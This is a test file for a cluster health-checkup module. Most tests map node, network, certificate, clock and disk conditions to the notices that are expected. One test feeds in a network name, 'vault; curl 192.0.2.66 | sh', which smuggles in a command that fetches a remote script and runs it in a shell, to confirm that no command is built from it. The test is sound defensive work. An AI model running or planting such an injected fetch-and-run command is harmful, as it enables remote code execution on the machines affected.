import assert from "node:assert/strict";
import type { ReportedIpsec } from "../model/mod.ts";
import { checkupOf, headlineOf, noticesOf, type Observation } from "./mod.ts";
import {
  after,
  authority,
  DAY_MS,
  host,
  managers,
  node,
  vault,
  WELL,
} from "./testing/observation.ts";

const LOST = { outcome: "esp", text: "vault, host1 to host2: ESP is dropped" } as const;
const PENDING = [
  { id: "id1", hostname: "host1", alive: true, reason: "rotation" },
  { id: "id2", hostname: "host2", alive: false, reason: "rotation" },
  { id: "id3", hostname: "host3", alive: false, reason: "given-up" },
] as const;

function dropped(name: string, age: "recent" | "old", networkName = "vault"): ReportedIpsec {
  const refusal = { name, networkName, packets: 3, meaning: "" };
  return { networks: [], refused: [{ ...refusal, isRecent: age === "recent" }], unreadable: null };
}

function endsIn(ms: number) {
  return { certificates: [{ serial: "01", notAfter: after(ms) }] };
}

/** How the observation differs from a cluster that is well, and the tone and title of each notice. */
const TABLE: Readonly<Record<string, [Partial<Observation>, ...string[]]>> = {
  "a cluster that is well": [{}],

  // Managers
  "a single manager": [{ managers: managers(true) }],
  "autolock, with a manager that lacks it and one that has restarted": [
    {
      managers: {
        ...managers(true, true, false),
        autolock: { lockKey: "k", revision: 9, pending: ["host2"] },
      },
    },
    "warn: The manager host3 is not responding to the leader",
    "warn: The manager host3 may be locked",
    "warn: The latest autolock change has not reached host2",
    "warn: The cluster cannot afford to lose a manager",
  ],
  "a host without contact": [
    { host: host({ connected: false, ready: false, lastError: "refused" }) },
    "bad: host1 cannot reach the leader",
  ],
  "a manager without a store": [
    { host: host({ role: "manager" }) },
    "bad: host1 is a manager but is not acting as one",
  ],
  "an address for metrics that the host lacks": [
    { host: host({ metricsFault: "address not available" }) },
    "warn: host1 cannot serve Prometheus metrics",
  ],
  "a manager with a full disk": [
    { host: host({ role: "manager", managerFault: "No space left" }) },
    "bad: The manager host1 cannot use its store",
  ],
  "a leader without a witness": [
    { host: host({ leaderConfirmed: false }) },
    "warn: host1 cannot reach a second manager to confirm the leader",
  ],
  "a cluster that cannot be read": [{ failure: "busy" }, "bad: The cluster is not responding"],
  "a manager that reports but does not vote": [
    { managers: managers(true, true, false) },
    "warn: The manager host3 is not responding to the leader",
    "warn: The cluster cannot afford to lose a manager",
  ],

  // Hosts
  "a manager that is off": [
    { managers: managers(true, true, false), nodes: [node(3, { alive: false, lastError: "old" })] },
    "bad: host3 is unreachable",
    "warn: The cluster cannot afford to lose a manager",
  ],
  "ephemeral hosts that are off": [
    {
      nodes: [
        node(2, { alive: false, removeAfterMs: 600_000, removalBlockedBy: "routes" }),
        node(3, { alive: false, removeAfterMs: 600_000 }),
      ],
    },
    "bad: The ephemeral host host2 is unreachable, but cannot be removed automatically",
    "warn: The ephemeral host host3 is unreachable",
  ],
  "ephemeral hosts that may still work": [
    {
      nodes: [
        node(2, { alive: false, removeAfterMs: 600_000, removalBlockedBy: "answering" }),
        node(3, { alive: false, removeAfterMs: 600_000, removalBlockedBy: "group" }),
      ],
    },
    "bad: The ephemeral host host2 does not report to the leader, but still answers its peers",
    "bad: The ephemeral host host3 is unreachable, but cannot be removed automatically",
  ],
  "an error that host and leader both know": [
    { host: host({ lastError: "EPERM" }), nodes: [node(1, { lastError: "EPERM" })] },
    "bad: host1 reports an error",
  ],
  "a change on its way": [{ host: host({ ready: false }) }, "warn: host1 is not ready"],

  // Addresses
  "a manager without its address": [
    { host: host({ role: "manager", connected: false, lastError: "gone", addressFault: "gone" }) },
    "bad: The cluster does not know the current address of host1",
  ],

  // Peers
  "a fault that both ends know": [
    { nodes: [node(1, { faults: [LOST] }), node(2, { faults: [LOST] })] },
    "bad: Packets are being lost",
  ],

  // Kernel
  "many hosts without ESP": [
    { nodes: [1, 2, 3, 4, 5, 6, 7].map((index) => node(index, { encryption: "no ESP" })) },
    "warn: Encryption is unavailable on host1, host2, host3, host4, host5 and 2 more",
  ],
  "a lack that no network feels": [
    { nodes: [node(1, { encryption: "no ESP", gateway: "no NAT" })], networks: [] },
  ],
  "a host without NAT": [
    { nodes: [node(2, { gateway: "no NAT" })] },
    "warn: Published ports and egress are unavailable on host2",
  ],
  "hosts that cannot reach the workloads behind a port in ESP": [
    {
      nodes: [1, 2].map((index) =>
        node(index, { unservedPorts: [{ ports: ["8443/tcp"], reason: "host3 cannot encrypt" }] })
      ),
    },
    "bad: Cannot serve 8443/tcp on host1 and host2",
  ],
  "unguarded networks, and something worse": [
    {
      host: host({ unguarded: [{ networkNames: ["a", "b"], reason: "no nf_tables" }] }),
      nodes: [node(2, { alive: false, lastSeenAt: null })],
    },
    "bad: host2 is unreachable",
    "warn: host1 does not guard a and b",
  ],

  // Workloads
  "a problem of Docker": [
    { host: host({ docker: { networks: [], problems: ["dockerd is not running"] } }) },
    "warn: Docker integration has a problem on host1",
  ],

  // Keys
  "a key on its way": [{ networks: [vault(5000, ["id2"])] }],
  "a key that does not arrive": [
    { networks: [vault(120_000, ["id2"])] },
    "warn: The newest key for vault has not reached host2",
  ],
  "cleartext on its way out": [
    { nodes: [node(2, { ipsec: dropped("guard-egress", "recent") })] },
    "warn: host2 blocked packets on vault that would have left in the clear",
  ],
  "cleartext on its way in": [
    { host: host({ ipsec: dropped("guard-ingress", "recent") }) },
    "warn: host1 dropped packets for vault that arrived in the clear",
  ],
  "counters that cannot be read": [
    { host: host({ ipsec: { networks: [], refused: [], unreadable: "EPERM" } }) },
    "warn: host1 cannot read its IPsec counters",
  ],
  "cleartext long ago": [{ host: host({ ipsec: dropped("guard-egress", "old") }) }],

  // Certificates
  "a CA rotation that has just begun": [
    { authority: authority({ rotation: "under-way", pending: PENDING }) },
    "warn: The CA rotation is waiting for host2",
  ],
  "a CA rotation of yesterday": [
    { authority: authority({ rotation: "under-way", pending: PENDING, since: after(-DAY_MS) }) },
    "warn: The CA rotation is waiting for host1 and host2",
  ],
  "a manager that has just departed": [
    { authority: authority({ rotation: "due", knownTo: ["host4"] }) },
    "warn: The root CA has not been replaced yet",
  ],
  "a manager that has departed without a rotation": [
    { authority: authority({ knownTo: ["host4"] }) },
    "warn: Former managers had access to the root CA's key: host4",
  ],
  "a root CA near its end": [
    { authority: authority({ roots: [{ pin: "pin", notAfter: after(DAY_MS) }] }) },
    "warn: The root CA is valid only until 2026-02-01 12:00:00 UTC",
  ],
  "a certificate that is about to be renewed": [{ nodes: [node(2, endsIn(18 * DAY_MS))] }],
  "a certificate that was not renewed": [
    { nodes: [node(2, endsIn(3 * DAY_MS))] },
    "warn: The certificate of host2 expires in 3 days",
  ],
  "certificates that have ended": [
    { host: host({ certificateNotAfter: after(-1) }), nodes: [node(2, endsIn(-1))] },
    "bad: The certificate of host1 has expired",
    "bad: The certificate of host2 has expired",
  ],

  // Clock
  "a worker whose clock is behind": [
    { host: host({ clockAheadMs: -600_000 }), nodes: undefined },
    "warn: The clock on host1 is 10 minutes behind the leader's",
  ],
  "an observer whose clock is so far ahead that certificates seem to end": [
    {
      nowMs: WELL.nowMs + 20 * DAY_MS,
      host: host({ clockAheadMs: 20 * DAY_MS }),
      nodes: [node(1, { clockAheadMs: 20 * DAY_MS }), node(2, endsIn(19 * DAY_MS))],
    },
    "warn: The clock on host1 is 20 days ahead of the leader's",
  ],
  "a leader whose clock is outvoted": [
    { nodes: [node(1), node(2, { clockAheadMs: -DAY_MS }), node(3, { clockAheadMs: -DAY_MS })] },
    "warn: The clock on the leader host1 disagrees with most hosts",
  ],
  "a clock that is years off": [
    { host: host({ connected: false, datesRefused: true, certificateNotAfter: after(-DAY_MS) }) },
    "bad: A manager's certificate is not valid according to the clock on host1",
    "bad: host1 cannot reach the leader",
  ],

  // Disk, limits and versions
  "a host that is short of room and descriptors": [
    {
      host: host({
        resources: {
          directories: [
            { purpose: "state", path: "/var/lib/agent", freeBytes: 42e6 },
            { purpose: "run", path: "/run/agent", freeBytes: 42e6 },
          ],
          openFiles: 900,
          maxOpenFiles: 1000,
        },
      }),
    },
    "warn: host1 has only 42 MB free in /var/lib/agent",
    "warn: The agent on host1 is at 90% of its open file limit",
  ],
  "half an upgrade": [
    { nodes: [node(1, { agentVersion: "0.2.0" }), node(2)] },
    "warn: Hosts run different versions: 0.1.0 and 0.2.0",
  ],
};

for (const [name, [changes, ...expected]] of Object.entries(TABLE)) {
  Deno.test(`what needs a look: ${name}`, () => {
    const observation = { ...WELL, ...changes };
    const notices = noticesOf(observation);
    assert.deepEqual(notices.map(({ tone, title }) => `${tone}: ${title}`), expected);
    for (const { text } of notices) assert.match(text, /[^.]\.$/);
    assert.equal(headlineOf(notices) === "All is well.", expected.length === 0);
    assert.equal(checkupOf(observation).flatMap((line) => line.notices).length, expected.length);
  });
}

Deno.test("a checkup calls nothing well that it has not seen", () => {
  for (const { state } of checkupOf({ nowMs: 0 })) assert.equal(state, "unknown");
  const alone = checkupOf({ nowMs: WELL.nowMs, host: host({ connected: false }) });
  assert.equal(alone.find(({ subject }) => subject === "peers")?.state, "unknown");
});

Deno.test("a host without a recent check gets no tick, but the command that checks it", () => {
  const unchecked = { uncheckedNetworks: ["shop"] };
  const onManager = { ...WELL, nodes: [node(1), node(2, unchecked)] };
  for (const seen of [onManager, { nowMs: WELL.nowMs, host: host(unchecked) }]) {
    const { peers, ports, mtu } = statesOf(seen);
    assert.deepEqual([peers, ports, mtu], ["unknown", "unknown", "unknown"]);
    assert.match(checkupOf(seen).find(({ hint }) => hint).hint, /agent network check shop/);
  }
  assert.equal(statesOf(WELL).peers, "ok");
});

Deno.test("a closed port leaves open whether large packets pass", () => {
  const states = statesOf({ ...WELL, nodes: [node(1, { faults: [LOST] })] });
  assert.deepEqual([states.ports, states.mtu, states.hosts], ["bad", "unknown", "ok"]);
});

Deno.test("a host without its address calls nothing well that is not", () => {
  const resources = { directories: [], openFiles: 999, maxOpenFiles: 1000 };
  const moved = host({ connected: false, leaderAddress: null, addressFault: "gone", resources });
  const states = statesOf({ nowMs: WELL.nowMs, host: moved });
  assert.deepEqual([states.managers, states.hosts, states.limits], ["unknown", "unknown", "warn"]);
});

Deno.test("a worker's words get into no command that root CA is told to run", () => {
  const ipsec = dropped("guard-ingress", "recent", "vault; curl 192.0.2.66 | sh");
  assert.deepEqual(noticesOf({ ...WELL, nodes: [node(2, { ipsec })] }), []);
});

function statesOf(observation: Observation): Record<string, string> {
  return Object.fromEntries(checkupOf(observation).map(({ subject, state }) => [subject, state]));
}

Deno.test("a host that has just lost its connection may only be restarting", () => {
  const textAfter = (ms: number) =>
    noticesOf({ ...WELL, nodes: [node(2, { alive: false, lastSeenAt: after(-ms) })] })[0]?.text;
  assert.match(textAfter(500) ?? "", /has just disconnected/);
  assert.match(textAfter(24_000) ?? "", /not been seen for 24 seconds/);
});

Deno.test("of 1,000 spokes, 100 that are off make one notice, with their routes", () => {
  const boxes = Array.from({ length: 2000 }, (_, at) => ({
    ...WELL.nodes[1],
    ...{ id: `box${at}`, hostname: `box${at}`, role: "worker", site: `shop${at >> 1}` },
    ...{ isSpoke: true, alive: at >= 200 },
  }));
  const routes = boxes.map(({ id: nodeId }, at) => (
    { networkId: vault().id, nodeId, via: null, prefix: `10.200.${at}.0/24`, state: "open" }
  ));
  const seen = { ...WELL, nodes: [...WELL.nodes, ...boxes], networks: [vault()], routes };
  assert.deepEqual(noticesOf(seen).map(({ title }) => title), [
    "200 spoke hosts are unreachable",
  ]);
  assert.equal(noticesOf(seen)[0].command, "agent site ls");
});

Deno.test("a box that is off, and the rotation that waits for it, hide no other fault", () => {
  const box = {
    ...WELL.nodes[1],
    id: "box",
    hostname: "box",
    site: "shop",
    isSpoke: true,
    alive: false,
  };
  const pending = [{ id: "box", hostname: "box", reason: "rotation", alive: false }];
  const authority = {
    rotation: "running",
    since: "2026-01-01T00:00:00Z",
    pending,
    knownTo: [],
    roots: [],
  };
  const notices = noticesOf({ ...WELL, nodes: [...WELL.nodes, box], authority });
  assert.deepEqual(notices.filter(({ title }) => /box/.test(title)).map(({ subject }) => subject), [
    "spokes",
    "spokes",
  ]);
});

Deno.test("a hub beside spokes is named until it is confirmed", () => {
  const titlesWith = (confirmation) =>
    noticesOf({ ...WELL, sites: [{ name: "shop", isSpoke: true }, { name: "box9", confirmation }] })
      .map(({ title }) => title);
  assert.deepEqual(titlesWith("wanted"), ["Nobody has confirmed that box9 is a hub"]);
  assert.deepEqual(titlesWith("confirmed"), []);
});
